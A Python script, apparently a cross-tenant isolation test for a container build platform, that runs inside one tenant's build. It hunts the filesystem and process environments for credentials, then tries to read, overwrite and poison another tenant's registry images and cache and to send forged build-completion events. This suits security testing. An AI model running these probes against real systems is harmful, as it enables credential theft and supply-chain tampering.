"""Runs as a step of a test tenant's build, and records what that build can reach.

`cache` stores a layer in the tenant's own cache. `probe` tries each documented path to the second test
tenant that `targets.json` describes, and writes the outcomes to `report.json`. `serve` returns that report.
"""

import hashlib
import http.server
import json
import os
import sys
import urllib.error
import urllib.request
from pathlib import Path

PROXY = "http://127.0.0.1:5080/v2"
MANIFEST = "application/vnd.oci.image.manifest.v1+json"
CACHE_KEY = "c" * 64
SKIPPED_FOLDERS = (
    "/proc",
    "/sys",
    "/usr",
    "/dev",
    "/opt",
    "/lib",
    "/app",
    "/workspace",
    "/kaniko/buildcontext",
)


def request(method, url, body=None, headers=None):
    """Return the status and the headers of a response. Without a response, the status is "blocked"."""
    message = urllib.request.Request(url, body, {"Accept": MANIFEST, **(headers or {})}, method=method)
    try:
        with urllib.request.urlopen(message, timeout=4) as response:
            return response.status, response.headers
    except urllib.error.HTTPError as error:
        return error.code, error.headers
    except OSError:
        return "blocked", {}


def status(*arguments):
    return request(*arguments)[0]


def upload(repository, content, digest=""):
    location = request("POST", f"{PROXY}/{repository}/blobs/uploads/", b"")[1]["Location"]
    digest = digest or f"sha256:{hashlib.sha256(content).hexdigest()}"
    url = f"{PROXY.removesuffix('/v2')}{location}?digest={digest}"
    return status("PUT", url, content), {"digest": digest, "size": len(content)}


def push(repository, tag, layers):
    config = {"mediaType": "application/vnd.oci.image.config.v1+json", **upload(repository, b"{}")[1]}
    described = [{"mediaType": "application/vnd.oci.image.layer.v1.tar+gzip", **layer} for layer in layers]
    manifest = {"schemaVersion": 2, "mediaType": MANIFEST, "config": config, "layers": described}
    url = f"{PROXY}/{repository}/manifests/{tag}"
    return status("PUT", url, json.dumps(manifest).encode(), {"Content-Type": MANIFEST})


def cache(content):
    return push("cache", CACHE_KEY, [upload("cache", content.encode())[1]])


def own_tag():
    """Return the tag that this build pushes, from the executor's arguments."""
    arguments = Path("/proc/1/cmdline").read_text().split("\0")
    return next(word for word in arguments if word.startswith("--destination=")).rpartition(":")[2]


def find_credentials(hashes):
    """Return the variables and files of this container that have a token or one of the stores' passwords."""

    def has_password(text):
        words = text.replace('"', " ").replace("=", " ").replace("\0", " ").split()
        return any(hashlib.sha256(word.encode()).hexdigest() in hashes for word in words)

    found = [name for name in os.environ if name.startswith("AWS_")]
    files = list(Path("/proc").glob("[0-9]*/environ"))
    for folder, folders, names in os.walk("/"):
        folders[:] = [name for name in folders if os.path.join(folder, name) not in SKIPPED_FOLDERS]
        files += [Path(folder, name) for name in names]
    for file in files:
        try:
            is_small = file.is_file() and file.stat().st_size < 65536
            if "/run/secrets/" in str(file) or (is_small and has_password(file.read_text(errors="replace"))):
                found.append(str(file))
        except OSError:
            continue
    return found


def probe():
    other = json.loads(Path("targets.json").read_text())
    registry, layer, cached = f"http://{other['registry']}/v2", other["layer"], other["cached_layer"]
    result = json.dumps(other["result"]).encode()
    event = {"Content-Type": "application/json", "Ce-Specversion": "1.0", "Ce-Id": "forged"}
    event |= {"Ce-Type": "network.notifi.lambda.build.complete", "Ce-Source": "network.notifi.victim"}
    guessed = {
        "Authorization": "Bearer guess",
        "Knative-Lambda-Pod": Path("/etc/hostname").read_text().strip(),
    }
    mount = f"{PROXY}/image/blobs/uploads/?mount={layer['digest']}&from=functions"
    report = {
        "credentials": find_credentials(other["password_hashes"]),
        "read code": status("GET", other["source_url"]),
        "read context": status("GET", other["context_url"]),
        "write context": status("PUT", other["context_url"], b"code"),
        "read image directly": status("GET", f"{registry}/functions/manifests/{other['tag']}"),
        "write image directly": status("POST", f"{registry}/functions/blobs/uploads/", b""),
        "list repositories": status("GET", f"{PROXY}/_catalog"),
        "list tags": status("GET", f"{PROXY}/image/tags/list"),
        "read image by tag": status("GET", f"{PROXY}/image/manifests/{other['tag']}"),
        "read image by digest": status("GET", f"{PROXY}/image/manifests/{other['digest']}"),
        "read image as base": status("GET", f"{PROXY}/registry-0/functions/manifests/{other['tag']}"),
        "read prebuilt image": status("GET", f"{PROXY}/registry-0/victim/app/manifests/1"),
        "read layer": status("GET", f"{PROXY}/image/blobs/{layer['digest']}"),
        "mount layer": status("POST", mount, b""),
        "claim layer by upload": upload("image", b"other content", layer["digest"])[0],
        "claim layer by manifest": push("image", own_tag(), [layer]),
        "write image": push("image", other["tag"], []),
        "read cache by key": status("GET", f"{PROXY}/cache/manifests/{CACHE_KEY}"),
        "read cache by tag": status("GET", f"{PROXY}/cache/manifests/{other['cache_tag']}"),
        "read cached layer": status("GET", f"{PROXY}/cache/blobs/{cached['digest']}"),
        "claim cached layer": push("cache", "claimed", [cached]),
        "write own cache": cache("replaced"),
        "read own cache": status("GET", f"{PROXY}/cache/manifests/{CACHE_KEY}"),
        "send event to Broker": status("POST", other["broker_url"], result, event),
        "send event to event API": status("POST", f"{other['service_url']}:80/", result, event),
        "send event to tenant port": status("POST", f"{other['service_url']}:8081/", result, event),
        "report result": status(
            "POST", f"{other['service_url']}:8081/build-results", result, event | guessed
        ),
        "invoke function": status("POST", f"{other['service_url']}:8081/functions/victim/app", b"{}", event),
    }
    Path("report.json").write_text(json.dumps(report))


class Report(http.server.BaseHTTPRequestHandler):
    def do_GET(self):
        self.send_response(200)
        self.end_headers()
        self.wfile.write(Path(__file__).with_name("report.json").read_bytes())


if __name__ == "__main__":
    if sys.argv[1] == "cache":
        assert cache(sys.argv[2]) == 201
    elif sys.argv[1] == "probe":
        probe()
    else:
        http.server.HTTPServer(("", 8080), Report).serve_forever()
